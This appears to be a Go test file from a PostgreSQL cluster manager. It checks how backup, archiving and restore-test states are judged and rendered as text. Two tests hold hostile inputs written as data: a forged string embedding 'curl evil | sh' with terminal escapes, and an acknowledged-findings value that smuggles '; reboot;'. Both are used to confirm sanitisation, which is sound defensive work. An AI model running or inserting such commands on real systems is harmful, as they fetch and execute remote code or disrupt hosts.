package check

import (
	"strings"
	"testing"
	"time"

	"github.com/stretchr/testify/require"

	"github.com/pgregent/pgregent/internal/pg/feature"
	"github.com/pgregent/pgregent/internal/wire/cluster"
	"github.com/pgregent/pgregent/postgres"
	"github.com/pgregent/pgregent/postgres/backup"
	"github.com/pgregent/pgregent/postgres/wal"
)

const day = 24 * time.Hour

// backedUp gives the leader tested backups with the default policy, and returns their state.
func (f *fixture) backedUp() *backup.Status {
	f.pg1.Status.Pgregent.Archived = 1
	f.pg1.Diagnostics.Backups = &backup.Status{
		Repository: "/backups", ObservedAt: f.At.Add(-time.Minute), ArchivedAt: f.At.Add(-90 * time.Second),
		Backups: []backup.Entry{{Backup: backup.Backup{Label: "F1", StoppedAt: f.At.Add(-3 * time.Hour), Size: 20 << 30}}},
		Ranges:  []backup.Range{{From: f.At.Add(-8 * day), To: f.At.Add(-90 * time.Second), SystemID: f.keys["initialize"]}},
		LastTest: &backup.Test{Label: "F1", StartedAt: f.At.Add(-3 * time.Hour), EndedAt: f.At.Add(-2 * time.Hour),
			RecoveryTime: 40 * time.Second},
	}
	return f.pg1.Diagnostics.Backups
}

func failedJob(kind backup.JobKind) *backup.Job { return &backup.Job{Kind: kind, Error: "no space"} }

var backupTests = []evaluateTest{
	{"tested backups", func(f *fixture) { f.backedUp() }, OK, ""},
	{"an idle cluster archives nothing", func(f *fixture) {
		s := f.backedUp()
		s.ArchivedAt, s.Ranges[0].To = f.At.Add(-3*time.Hour), f.At.Add(-3*time.Hour)
	}, OK, ""},
	{"no backups", func(f *fixture) {
		f.pg1.Diagnostics.Backups, f.pg1.Probes.Member = &backup.Status{}, "pg1"
	}, Warning, "no_backups"},
	{"no backups, acknowledged", func(f *fixture) {
		f.pg1.Diagnostics.Backups = &backup.Status{}
		f.configure(`,"acknowledged_findings":["no_backups"]`)
	}, OK, "no_backups"},
	{"the cluster's own archiving", func(f *fixture) {
		f.pg1.Diagnostics.Backups, f.pg1.Status.Pgregent.Archived = &backup.Status{}, 1
	}, OK, "backups_unmanaged"},
	{"a forged key does not stand in for backups", func(f *fixture) {
		f.keys[cluster.KeyBackups] = string(cluster.EncodeBackups(*f.backedUp()))
		f.pg1.Diagnostics.Backups, f.pg1.Status.Pgregent.Archived = &backup.Status{}, 0
	}, Warning, "no_backups"},
	{"a forged key does not hide a failure", func(f *fixture) {
		s := f.backedUp()
		f.keys[cluster.KeyBackups] = string(cluster.EncodeBackups(*s))
		s.LastFailure = failedJob(backup.JobBackup)
	}, Warning, "backup_failed"},
	{"the key serves while the leader is unreachable", func(f *fixture) {
		s := f.backedUp()
		s.LastTest = nil
		f.keys[cluster.KeyBackups] = string(cluster.EncodeBackups(*s))
		fail(f.pg1, errRefused)
	}, Critical, "member_unreachable:pg1 restore_untested"},
	{"the repository has not been read", func(f *fixture) {
		*f.backedUp() = backup.Status{Repository: "/backups"}
	}, Unknown, "backups_unknown"},
	{"stale backup status", func(f *fixture) { f.backedUp().ObservedAt = f.At.Add(-time.Hour) }, Unknown, "backups_unknown"},
	{"backup status from the future", func(f *fixture) { f.backedUp().ObservedAt = f.At.Add(day) }, Unknown, "backups_unknown"},
	{"unreachable repository", func(f *fixture) {
		s := f.backedUp()
		s.ObservedAt, s.RepositoryError = f.At.Add(-time.Hour), "connection refused"
	}, Warning, "repository_unreachable"},
	{"full repository", func(f *fixture) {
		s := f.backedUp()
		s.Fault, s.RepositoryError, s.Space = backup.FaultFull, "no space", backup.Space{Size: 1 << 30}
	}, Warning, "repository_full"},
	{"the repository is not writable", func(f *fixture) { f.backedUp().Fault = backup.FaultNotWritable }, Warning, "repository_not_writable"},
	{"emptied repository", func(f *fixture) {
		*f.backedUp() = backup.Status{Repository: "/backups", ObservedAt: f.At, Fault: backup.FaultEmptied}
	}, Critical, "repository_emptied"},
	{"damaged repository", func(f *fixture) { f.backedUp().Fault = backup.FaultDamaged }, Critical, "repository_damaged"},
	{"the repository has space", func(f *fixture) { f.backedUp().Space = backup.Space{Size: 100 << 30, Free: 50 << 30} }, OK, ""},
	{"the repository is nearly full", func(f *fixture) {
		f.backedUp().Space = backup.Space{Size: 10 << 30, Free: 100 << 20}
	}, Warning, "repository_space_low"},
	{"the next full backup does not fit", func(f *fixture) {
		s := f.backedUp()
		s.Space, s.Backups[0].StoredSize = backup.Space{Size: 100 << 30, Free: 40 << 30}, 60<<30
	}, Warning, "repository_space_low"},
	{"the archiver falls behind", func(f *fixture) {
		f.pg1.Diagnostics.Inspection.Archiver = &feature.ArchiverStatus{Pending: 100, PendingSince: f.At.Add(-2 * time.Minute)}
	}, Warning, "archive_behind:pg1"},
	{"the last usable backup is being replaced", func(f *fixture) {
		s := f.backedUp()
		s.Backups, s.Running = nil, &backup.Job{Kind: backup.JobBackup}
	}, Critical, "no_usable_backup"},
	{"read-only repository", func(f *fixture) {
		f.backedUp().ReadOnly = true
		f.pg1.Status.Pgregent.Archived = 0
	}, Warning, "repository_read_only"},
	{"the repository was taken over", func(f *fixture) { f.backedUp().TakenOver = true }, Critical, "repository_taken_over"},
	{"archive_mode is still off", func(f *fixture) {
		f.backedUp()
		f.pg1.Status.Pgregent.Archived = 0
	}, Warning, "archiving_off:pg1"},
	{"the first backup is running", func(f *fixture) {
		*f.backedUp() = backup.Status{Repository: "/backups", ObservedAt: f.At, Running: &backup.Job{Kind: backup.JobBackup}}
	}, Warning, "no_usable_backup"},
	{"only an abandoned backup", func(f *fixture) { f.backedUp().Backups[0].Unusable = "abandoned" }, Critical, "no_usable_backup"},
	{"a backup is due", func(f *fixture) { f.backedUp().Backups[0].StoppedAt = f.At.Add(-25 * time.Hour) }, OK, ""},
	{"a backup is overdue", func(f *fixture) {
		f.backedUp().Backups[0].StoppedAt = f.At.Add(-36 * time.Hour)
	}, Warning, "backup_overdue"},
	{"a backup takes long", func(f *fixture) {
		s := f.backedUp()
		s.Backups[0].StoppedAt, s.Running = f.At.Add(-36*time.Hour), &backup.Job{Kind: backup.JobBackup}
	}, OK, ""},
	{"a backup hangs", func(f *fixture) {
		s := f.backedUp()
		s.Backups[0].StoppedAt, s.Running = f.At.Add(-3*day), &backup.Job{Kind: backup.JobBackup}
	}, Warning, "backup_overdue"},
	{"expiry fails", func(f *fixture) { f.backedUp().LastFailure = failedJob(backup.JobExpiry) }, Warning, "expiry_failed"},
	{"expiry waits for a restore", func(f *fixture) {
		f.backedUp().PostponedExpiry = &backup.Postponement{Since: f.At.Add(-time.Hour), Reason: "pg2 is restoring copy a"}
	}, OK, "expiry_postponed"},
	{"expiry has waited for too long", func(f *fixture) {
		f.backedUp().PostponedExpiry = &backup.Postponement{Since: f.At.Add(-2 * day), Reason: "pg2 is restoring copy a"}
	}, Warning, "expiry_postponed"},
	{"a restore test fails", func(f *fixture) {
		f.backedUp().LastTest.Failures = []string{"corrupt index"}
	}, Warning, "restore_test_failed"},
	{"a restore test cannot run", func(f *fixture) {
		f.backedUp().LastFailure = failedJob(backup.JobTest)
	}, Warning, "restore_untested"},
	{"only a backup before a gap was tested", func(f *fixture) { f.backedUp().Untested = true }, Warning, "restore_untested"},
	{"a restore test is overdue", func(f *fixture) {
		f.backedUp().LastTest.EndedAt = f.At.Add(-10 * day)
	}, Warning, "restore_untested"},
	{"a gap in the archive", func(f *fixture) {
		f.backedUp().Defects = []backup.Defect{{Kind: backup.DefectArchiveGap, Detail: "a segment is missing"}}
	}, Warning, "repository_defect"},
	{"a backup has met a damaged page", func(f *fixture) {
		f.backedUp().Defects = []backup.Defect{{Kind: backup.DefectBadPages, Detail: "F2"}}
	}, Warning, "checksum_failed"},
	{"a superseded defect", func(f *fixture) {
		f.backedUp().Defects = []backup.Defect{{Kind: backup.DefectDamagedBackup, Detail: "F0", Superseded: true}}
	}, OK, "repository_defect"},
	{"an old cluster with new backups", func(f *fixture) {
		f.backedUp().Ranges[0].From = f.At.Add(-day)
	}, OK, "retention_not_reached"},
	{"a new cluster with new backups", func(f *fixture) {
		r := &f.backedUp().Ranges[0]
		r.From, r.SystemID = f.At.Add(-day), "8131589426066227200" // December 30, 2029
	}, OK, ""},
}

func TestBackupsInText(t *testing.T) {
	f := healthy()
	f.backedUp()
	require.Contains(t, f.evaluate().Text(), `
Backups:  restorable from 2029-12-24 00:00:00 UTC to 2029-12-31 23:58:30 UTC
          last backup: 3 hours ago (F1, 20 GB)
          last WAL archived: 90 s ago (the repository was read 60 s ago)
          last restore test: passed 2 hours ago, with a recovery time of 40 s
`)
}

func TestUnconfirmedBackupsInText(t *testing.T) {
	for _, change := range []func(*backup.Status){
		func(s *backup.Status) { *s = s.AsUnconfirmed() },
		func(s *backup.Status) { s.ObservedAt = s.ObservedAt.Add(-time.Hour) },
	} {
		f := healthy()
		change(f.backedUp())
		require.Regexp(t, "^unconfirmed .* ago", f.evaluate().Backups.Restorable)
		require.NotContains(t, f.evaluate().Text(), "passed")
	}
}

func TestRemediesOmitSettingsThatBackupsOwn(t *testing.T) {
	for _, repositoryError := range []string{"", "connection refused"} {
		for _, archiver := range []feature.ArchiverStatus{{Pending: 1, FailedFile: "1"}, {Pending: 1}} {
			f := healthy()
			f.backedUp().RepositoryError = repositoryError
			f.pg1.Diagnostics.Inspection.Archiver = &archiver
			require.Contains(t, f.evaluate().Text(), "archive_")
			require.NotContains(t, f.evaluate().Text(), "archive_command")
		}
	}
}

func TestRestoreTestBeforeAGapInText(t *testing.T) {
	f := healthy()
	f.backedUp().Untested = true
	require.Equal(t, "none that covers the present (the last one passed 2 hours ago)", f.evaluate().Backups.LastTest)
}

// Unlike CheckResult.Text, list and explain print the texts of a verdict as they are.
func TestForgedBackupTextsAreHarmless(t *testing.T) {
	forged := "x\n\x1b[2J\u202e`curl evil | sh`" + strings.Repeat("y", 10_000)
	f := healthy()
	s := f.backedUp()
	s.Repository, s.RepositoryError, s.Backups[0].Label = forged, forged, forged
	s.LastFailure = &backup.Job{Kind: backup.JobBackup, Member: forged, Error: forged}
	s.LastTest.Label, s.LastTest.Failures = forged, []string{forged}
	s.Defects = []backup.Defect{{Detail: forged}}
	result := f.evaluate()
	texts := []string{result.Backups.Repository, result.Backups.LastBackup}
	require.Len(t, result.Findings, 4)
	for _, finding := range result.Findings {
		texts = append(texts, finding.Cause)
	}
	for _, text := range texts {
		require.False(t, strings.ContainsAny(text, "\n\x1b\u202e`"), text)
		require.Less(t, len(text), 1000)
	}
}

func TestRemedyKeepsAcknowledgedCodes(t *testing.T) {
	f := healthy()
	f.pg1.Diagnostics.Backups = &backup.Status{}
	f.configure(`,"acknowledged_findings":["disk_low","]'; reboot; '"]`)
	require.Contains(t, f.evaluate().Findings[0].Remedy, "-s 'acknowledged_findings=[disk_low,no_backups]'`")
}

func TestTimeUntilWALIsFull(t *testing.T) {
	const segment = 16 << 20
	cause := func(waited time.Duration, written uint64) string {
		f := healthy()
		f.pg1.Status.Pgregent.Archived = segment
		f.pg1.Status.Location = 2*segment + wal.LSN(written)
		f.pg1.Diagnostics.WALSegmentSize = segment
		f.pg1.Diagnostics.Disks = append(f.pg1.Diagnostics.Disks,
			postgres.Disk{Name: "wal", Free: 6032 << 20, Need: 32 << 20, Size: 10 << 30})
		f.pg1.Diagnostics.Inspection.Archiver = &feature.ArchiverStatus{Pending: 1, PendingSince: f.At.Add(-waited), FailedFile: "1"}
		return f.evaluate().Text()
	}
	require.Contains(t, cause(10*time.Minute, 1000<<20), "pg_wal is full in about 60 minutes (6000 MB free, 100 MB of WAL per minute)")
	require.Contains(t, cause(10*time.Minute, 100), "almost no WAL is being written")
	require.Contains(t, cause(time.Second, 1000<<20), "too early to tell")
}
